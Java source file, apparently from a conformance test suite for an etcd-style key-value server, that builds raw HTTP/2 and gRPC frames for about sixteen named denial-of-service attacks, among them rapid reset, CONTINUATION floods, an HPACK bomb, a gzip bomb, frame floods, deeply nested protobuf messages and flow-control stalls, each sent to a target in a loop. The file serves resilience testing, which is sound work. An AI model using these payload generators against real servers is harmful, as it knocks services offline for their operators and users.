package dev.kvserver.conformance.attack;

import java.io.ByteArrayOutputStream;
import java.io.IOException;
import java.util.Arrays;
import java.util.LinkedHashMap;
import java.util.Map;
import java.util.zip.GZIPOutputStream;

import com.google.protobuf.ByteString;
import dev.kvserver.proto.etcdserverpb.RangeRequest;

/** Attacks over HTTP/2 and gRPC, with their common names and CVE numbers. */
final class Http2Attacks {

	static final String WATCH = "/etcdserverpb.Watch/Watch";

	static final String RANGE = "/etcdserverpb.KV/Range";

	static final String TXN = "/etcdserverpb.KV/Txn";

	private static final int MANY = 1_000;

	private static final int BOMB_BYTES = 200 << 20;

	/** The size of a header block. Most of its bytes stand for a header of 4 KB each. */
	private static final int BOMB_ENTRIES = 16_000;

	private Http2Attacks() {
	}

	static Map<String, Attack> all() {
		Map<String, Attack> attacks = new LinkedHashMap<>();
		attacks.put("rapid reset, CVE-2023-44487", repeated(rapidReset()));
		attacks.put("reads that are canceled", repeated(cancelledReads()));
		attacks.put("made you reset, CVE-2025-55163", repeated(madeYouReset()));
		attacks.put("streams before the settings are acknowledged, CVE-2026-47244", repeated(manyStreams()));
		attacks.put("empty CONTINUATION frames, CVE-2026-33871", repeated(continuations(100_000, 0)));
		attacks.put("endless header block, CVE-2026-50560", repeated(continuations(1_000, 1 << 14)));
		attacks.put("header list of a few bytes that is large, HPACK bomb", repeated(headerBomb()));
		attacks.put("compressed bomb in a message, CVE-2025-58057", repeated(compressedBomb()));
		attacks.put("ping flood, CVE-2019-9512", repeated(flood(Frames.PING, 0, new byte[8])));
		attacks.put("settings flood, CVE-2019-9515", repeated(flood(Frames.SETTINGS, 0)));
		attacks.put("reset flood of unknown streams, CVE-2019-9514",
				repeated(flood(Frames.RST_STREAM, 7, Frames.CANCEL)));
		attacks.put("empty frames, CVE-2019-9518", repeated(emptyData()));
		attacks.put("nested messages, CVE-2024-7254", repeated(nestedTxn(20_000)));
		attacks.put("nested groups, CVE-2024-7254", repeated(nestedGroups(1 << 20)));
		attacks.put("responses that are never read, CVE-2019-9517", Http2Attacks::unreadAnswers);
		attacks.put("responses without flow-control window, CVE-2019-9511", Http2Attacks::closedWindows);
		return attacks;
	}

	private static Attack repeated(Frames frames) {
		byte[] bytes = frames.toBytes();
		return (target) -> {
			while (target.isOn()) {
				target.send(bytes);
			}
		};
	}

	private static Frames rapidReset() {
		Frames frames = Frames.preface();
		for (int i = 0; i < MANY; i++) {
			frames.call(2 * i + 1, WATCH).add(Frames.RST_STREAM, 0, 2 * i + 1, Frames.CANCEL);
		}
		return frames;
	}

	/**
	 * Reads that are canceled while they run, after the response, or before the request.
	 */
	private static Frames cancelledReads() {
		byte[] request = rangeOfLarge();
		Frames frames = Frames.preface();
		for (int i = 0; i < MANY; i++) {
			int stream = 2 * i + 1;
			frames.call(stream, RANGE);
			if (i % 3 > 0) {
				frames.message(stream, false, request);
			}
			frames.add(Frames.RST_STREAM, 0, stream, Frames.CANCEL);
		}
		return frames;
	}

	static byte[] rangeOfLarge() {
		return RangeRequest.newBuilder().setKey(ByteString.copyFromUtf8(AttackTests.LARGE)).build().toByteArray();
	}

	/** An increment of 0 is a stream error, so the server resets the stream. */
	private static Frames madeYouReset() {
		Frames frames = Frames.preface();
		for (int i = 0; i < MANY; i++) {
			frames.call(2 * i + 1, WATCH).add(Frames.WINDOW_UPDATE, 0, 2 * i + 1, new byte[4]);
		}
		return frames;
	}

	private static Frames manyStreams() {
		Frames frames = Frames.preface();
		for (int i = 0; i < 10 * MANY; i++) {
			frames.call(2 * i + 1, WATCH);
		}
		return frames;
	}

	private static Frames continuations(int count, int bytes) {
		Frames frames = Frames.preface().add(Frames.HEADERS, 0, 1, Frames.head(WATCH));
		byte[] payload = new byte[bytes];
		Arrays.fill(payload, (byte) 0x82);
		for (int i = 0; i < count; i++) {
			frames.add(Frames.CONTINUATION, 0, 1, payload);
		}
		return frames;
	}

	private static Frames headerBomb() {
		ByteArrayOutputStream block = new ByteArrayOutputStream();
		block.writeBytes(Frames.head(WATCH));
		byte[] value = new byte[3_900];
		Arrays.fill(value, (byte) 'v');
		// A literal that becomes entry 62 of the header table. Its length takes three
		// bytes.
		block.writeBytes(new byte[] { 0x40, 1, 'k', 127, (byte) (((value.length - 127) & 127) | 128),
				(byte) ((value.length - 127) >> 7) });
		block.writeBytes(value);
		byte[] references = new byte[BOMB_ENTRIES - block.size()];
		Arrays.fill(references, (byte) (0x80 | 62));
		block.writeBytes(references);
		Frames frames = Frames.preface();
		for (int i = 0; i < 20; i++) {
			frames.add(Frames.HEADERS, Frames.END_HEADERS, 2 * i + 1, block.toByteArray());
		}
		return frames;
	}

	private static Frames compressedBomb() {
		byte[] bomb = gzip(BOMB_BYTES);
		Frames frames = Frames.preface();
		for (int i = 0; i < 5; i++) {
			frames.call(2 * i + 1, RANGE, "grpc-encoding", "gzip").message(2 * i + 1, true, bomb);
		}
		return frames;
	}

	static byte[] gzip(int zeros) {
		return gzip(new byte[1 << 16], zeros >> 16);
	}

	/** Compresses a block that is repeated. */
	static byte[] gzip(byte[] block, int times) {
		ByteArrayOutputStream bytes = new ByteArrayOutputStream();
		try (GZIPOutputStream gzip = new GZIPOutputStream(bytes)) {
			for (int i = 0; i < times; i++) {
				gzip.write(block);
			}
		}
		catch (IOException ex) {
			throw new IllegalStateException("memory cannot fail to be written", ex);
		}
		return bytes.toByteArray();
	}

	private static Frames flood(int type, int stream, byte... payload) {
		Frames frames = Frames.preface();
		for (int i = 0; i < 20 * MANY; i++) {
			frames.add(type, 0, stream, payload);
		}
		return frames;
	}

	private static Frames emptyData() {
		Frames frames = Frames.preface().call(1, WATCH);
		for (int i = 0; i < 50 * MANY; i++) {
			frames.add(Frames.DATA, 0, 1);
		}
		return frames;
	}

	/**
	 * Nested transactions: field 2 of a transaction is an operation, and field 4 of an
	 * operation is a transaction.
	 */
	private static Frames nestedTxn(int depth) {
		ByteString inner = ByteString.EMPTY;
		for (int i = 0; i < depth; i++) {
			inner = wrap(0x12, wrap(0x22, inner));
		}
		return Frames.preface().call(1, TXN).message(1, false, inner.toByteArray());
	}

	private static ByteString wrap(int tag, ByteString inner) {
		ByteArrayOutputStream head = new ByteArrayOutputStream();
		head.write(tag);
		int length = inner.size();
		for (; length >= 128; length >>= 7) {
			head.write((length & 127) | 128);
		}
		head.write(length);
		return ByteString.copyFrom(head.toByteArray()).concat(inner);
	}

	/** Groups without an end, in an unknown field. */
	private static Frames nestedGroups(int bytes) {
		byte[] message = new byte[bytes];
		Arrays.fill(message, (byte) 0x7b);
		return Frames.preface().call(1, RANGE).message(1, false, message);
	}

	/**
	 * The flow-control windows have their maximum size, but the responses are not read
	 * from the socket.
	 */
	private static void unreadAnswers(Target target) throws IOException, InterruptedException {
		Frames frames = Frames.preface()
			.add(Frames.SETTINGS, 0, 0, (byte) 0, (byte) 4, (byte) 127, (byte) -1, (byte) -1, (byte) -1)
			.add(Frames.WINDOW_UPDATE, 0, 0, (byte) 127, (byte) 0, (byte) 0, (byte) 0);
		askForMuch(target, frames);
	}

	/** The flow-control windows of the streams are 0. */
	private static void closedWindows(Target target) throws IOException, InterruptedException {
		askForMuch(target, Frames.preface()
			.add(Frames.SETTINGS, 0, 0, (byte) 0, (byte) 4, (byte) 0, (byte) 0, (byte) 0, (byte) 0));
	}

	private static void askForMuch(Target target, Frames frames) throws IOException, InterruptedException {
		byte[] request = rangeOfLarge();
		for (int i = 0; i < MANY; i++) {
			frames.call(2 * i + 1, RANGE).message(2 * i + 1, false, request);
		}
		AttackTests.hold(target, frames.toBytes());
	}

}
